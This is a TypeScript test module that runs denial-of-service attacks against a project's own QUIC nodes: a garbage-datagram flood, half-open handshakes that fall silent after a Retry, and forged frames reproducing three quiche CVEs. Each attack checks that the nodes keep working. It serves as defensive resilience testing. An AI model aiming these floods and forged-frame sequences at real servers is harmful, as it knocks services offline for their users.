/** Datagram attacks, by outsiders without a certificate and by peers that exploit bugs in the QUIC library. */
import { randomBytes } from 'node:crypto';
import dgram from 'node:dgram';
import { rmSync } from 'node:fs';
import { join } from 'node:path';
import { Prng, type SocketAddress } from '../../../src/base/index.js';
import { parseLongHeader } from '../../../src/transport/quic/socket/long-header.js';
import {
  FrameForger,
  InitialForger,
  newConnectionId,
  newConnectionIds,
  tinyCryptoFrames,
} from '../../integration/transport/quic/forged-frames.js';
import { RawClient } from '../../integration/transport/quic/raw-peer.js';
import { type Attack, holdsWithin, PATIENT_MS, pause } from './attack.js';
import type { Target } from './target.js';

/** Datagrams of random bytes, two thirds of which begin like QUIC packets. */
function garbage(index: number): Buffer {
  const datagram = randomBytes(1_200);
  if (index % 3 === 0) datagram[0] = 0x40 | ((datagram[0] ?? 0) & 0x3f);
  if (index % 3 === 1) {
    // The header of an Initial packet that fills the datagram.
    datagram.writeUInt8(0xc0, 0);
    datagram.writeUInt32BE(1, 1);
    datagram.writeUInt8(8, 5);
    datagram.writeUInt8(8, 14);
    datagram.writeUInt8(0, 23);
    datagram.writeUInt16BE(0x4000 | (1_200 - 26), 24);
  }
  return datagram;
}

export const garbageFlood: Attack = {
  name: 'garbage, 20,000 datagrams a second',
  expected: 'calls go on',
  isUnauthenticated: true,
  dependsOnEngine: true,
  async run(target) {
    const datagrams = Array.from({ length: 300 }, (_, i) => garbage(i));
    const socket = dgram.createSocket('udp4');
    const victims = [target.node('w1').address, target.node('d1').address];
    const startMs = performance.now();
    let sent = 0;
    while (performance.now() - startMs < 4_000) {
      const due = (performance.now() - startMs) * 20;
      for (; sent < due; sent += 1) {
        const { host, port } = victims[sent % 2] as SocketAddress;
        socket.send(datagrams[sent % datagrams.length] as Buffer, port, host);
      }
      await pause(2);
    }
    socket.close();
    return this.expected;
  },
};

export const silentStrangers: Attack = {
  name: 'strangers that answer a Retry and fall silent',
  expected: 'newcomers get in',
  isUnauthenticated: true,
  dependsOnEngine: true,
  async run(target) {
    const { ca } = await target.certificate('client', 'stranger');
    const { address } = target.node('d1');
    const strangers: RawClient[] = [];
    let isOver = false;
    const attack = async (): Promise<void> => {
      while (!isOver) {
        const stranger = await RawClient.open(address, { ca });
        strangers.push(stranger);
        // Answers only the Retry, and never the server's handshake flight.
        stranger.peer.socket.once('message', (datagram) => {
          try {
            stranger.native.recv(datagram, { from: address, to: stranger.peer.address });
          } catch {
            return;
          }
          if (stranger.peer.received.length === 1 && ((datagram[0] ?? 0) & 0xf0) === 0xf0) void stranger.flush();
        });
        await stranger.flush();
        await pause(6);
        if (strangers.length > 400) strangers.shift()?.close();
      }
    };
    const attacking = attack();
    await pause(2_500);
    const outcomes: number[] = [];
    for (let i = 0; i < 3; i += 1) {
      const args = ['call', 'echo.echo', '"hello"', '--timeout', '10000'];
      outcomes.push((await target.command(args)).code ?? -1);
    }
    isOver = true;
    await attacking;
    for (const stranger of strangers) stranger.close();
    return outcomes.every((code) => code === 0) ? this.expected : `exit codes of newcomers: ${outcomes.join(', ')}`;
  },
};

export const endlessHandshakes: Attack = {
  name: 'handshake data without a certificate (CVE-2024-1765)',
  expected: 'the handshakes are closed',
  isUnauthenticated: true,
  dependsOnEngine: true,
  async run(target) {
    const { ca } = await target.certificate('client', 'stranger');
    const { address, process } = target.node('w1');
    const payloads = Array.from({ length: 120 }, (_, i) => tinyCryptoFrames(150 * i, 150));
    for (let connection = 0; connection < 60; connection += 1) {
      const stranger = await RawClient.open(address, { ca });
      const forger = new InitialForger(await sendHello(stranger, address), 'client');
      for (const [i, frames] of payloads.entries()) {
        await stranger.peer.send(forger.packet(frames), address);
        if (i % 4 === 3) await pause(2);
      }
      stranger.close();
    }
    const isLogged = await holdsWithin(PATIENT_MS, () => process.stderr.includes('a handshake was closed'));
    return isLogged ? this.expected : 'the worker keeps the data';
  },
};

/** Sends a client's first datagram, and answers a Retry. Returns the datagram that has started the handshake. */
async function sendHello(client: RawClient, address: SocketAddress): Promise<Buffer> {
  const { peer, native } = client;
  const hello = client.datagrams()[0] as Buffer;
  await peer.send(hello, address);
  await holdsWithin(500, () => peer.received.length > 0);
  const [answer] = peer.received.splice(0);
  if (answer === undefined || parseLongHeader(answer)?.type !== 'retry') return hello;
  native.recv(answer, { from: address, to: peer.address });
  return await sendHello(client, address);
}

/** Connects to `w1`, and lets `attack` send frames that quiche would never send, each time in one datagram. */
async function withForger<Result>(
  target: Target,
  id: string,
  attack: (send: (frames: Buffer) => Promise<void>) => Promise<Result>,
): Promise<Result> {
  const { address } = target.node('w1');
  const tls = await target.certificate('client', id);
  const keyLogFile = join(target.sandbox.dir, `${id}.keys`);
  rmSync(keyLogFile, { force: true });
  const client = await RawClient.open(address, { ca: tls.ca, tls, keyLogFile });
  try {
    await client.run('the handshake', () => client.native.isEstablished());
    await pause(100);
    const forger = new FrameForger(keyLogFile, client.native.destinationId());
    // Without acknowledgements the worker cannot send its responses, and keeps them queued.
    client.peer.socket.removeAllListeners('message');
    return await attack((frames) => client.peer.send(forger.packet(frames), address));
  } finally {
    client.close();
  }
}

/**
 * * Floods `w1` with forged frames over one connection, and returns whether it rejects the certificate. The worker
 * closes a connection that sends no hello after five seconds.
 */
function flood(target: Target, id: string, count: number, frames: (index: number) => Buffer): Promise<boolean> {
  const { process } = target.node('w1');
  const isRefused = (): boolean =>
    process.stderr.split('\n').some((line) => line.includes(`"peer":"${id}"`) && line.includes('too much CPU time'));
  return withForger(target, id, async (send) => {
    for (let i = 0; i < count && !isRefused(); i += 1) {
      await send(frames(i));
      if (i % 8 === 7) await pause(5);
    }
    return await holdsWithin(5_000, isRefused);
  });
}

export const connectionIds: Attack = {
  name: 'retired connection ids (CVE-2024-1410)',
  expected: 'the certificate is refused, or the ids cost little',
  dependsOnEngine: true,
  async run(target) {
    const { engine } = await target.endpoint('client', 'retirer');
    const perDatagram = 1_100;
    // On a busy machine the worker gets little CPU time, so the attack must continue until it has consumed enough. The
    // cost is summed over all connections of one certificate.
    for (let connection = 0; connection < 8; connection += 1) {
      const isRefused = await flood(target, 'retirer', 800, (i) =>
        // The worker drops what arrives before its handshake is complete, and without this frame the others have no effect.
        i < 16 ? newConnectionId(9_000_000, 9_000_000) : newConnectionIds(1 + i * perDatagram, perDatagram),
      );
      // The quiche of the addon closes the connection instead of storing the ids, as `advisories.slow.ts` shows.
      if (engine === 'addon') return isRefused ? 'the ids cost too much' : this.expected;
      if (isRefused) return this.expected;
    }
    return 'the peer stays connected';
  },
};

/**
 * The infinite loop needs a connection that sends from an id which it is about to retire. Later versions of quiche
 * reach that state through the first sequence below. Version 0.18 does so only when a connection has several paths, and
 * a Flotilla connection has one path for its lifetime.
 */
export const retiringIds: Attack = {
  name: 'connection ids that retire each other (CVE-2025-7054)',
  expected: 'the worker goes on',
  dependsOnEngine: true,
  async run(target) {
    const random = new Prng('connection ids');
    const some = (): readonly [number, number] => {
      const sequence = random.int(8);
      return [sequence, random.int(sequence + 1)];
    };
    for (let connection = 0; connection < 30; connection += 1) {
      const ids = RETIRING_IDS[connection] ?? Array.from({ length: 12 }, some);
      // A hung worker could not answer the next handshake.
      await withForger(target, 'replacer', async (send) => {
        const frames = ids.map(([sequence, retirePriorTo]) => newConnectionId(sequence, retirePriorTo));
        for (let at = 0; at < frames.length; at += 5) await send(Buffer.concat(frames.slice(at, at + 5)));
      });
    }
    return await withForger(target, 'replacer', async () => this.expected);
  },
};

/**
 * Sequence numbers and the ids that they retire: those of quiche's own test, and ids that reappear after retirement.
 */
const RETIRING_IDS: readonly (readonly (readonly [number, number])[])[] = [
  [
    [8, 1],
    [1, 0],
    [6, 6],
    [8, 1],
    [48, 8],
  ],
  [
    [2, 1],
    [0, 0],
    [3, 3],
    [0, 0],
    [2, 0],
  ],
];
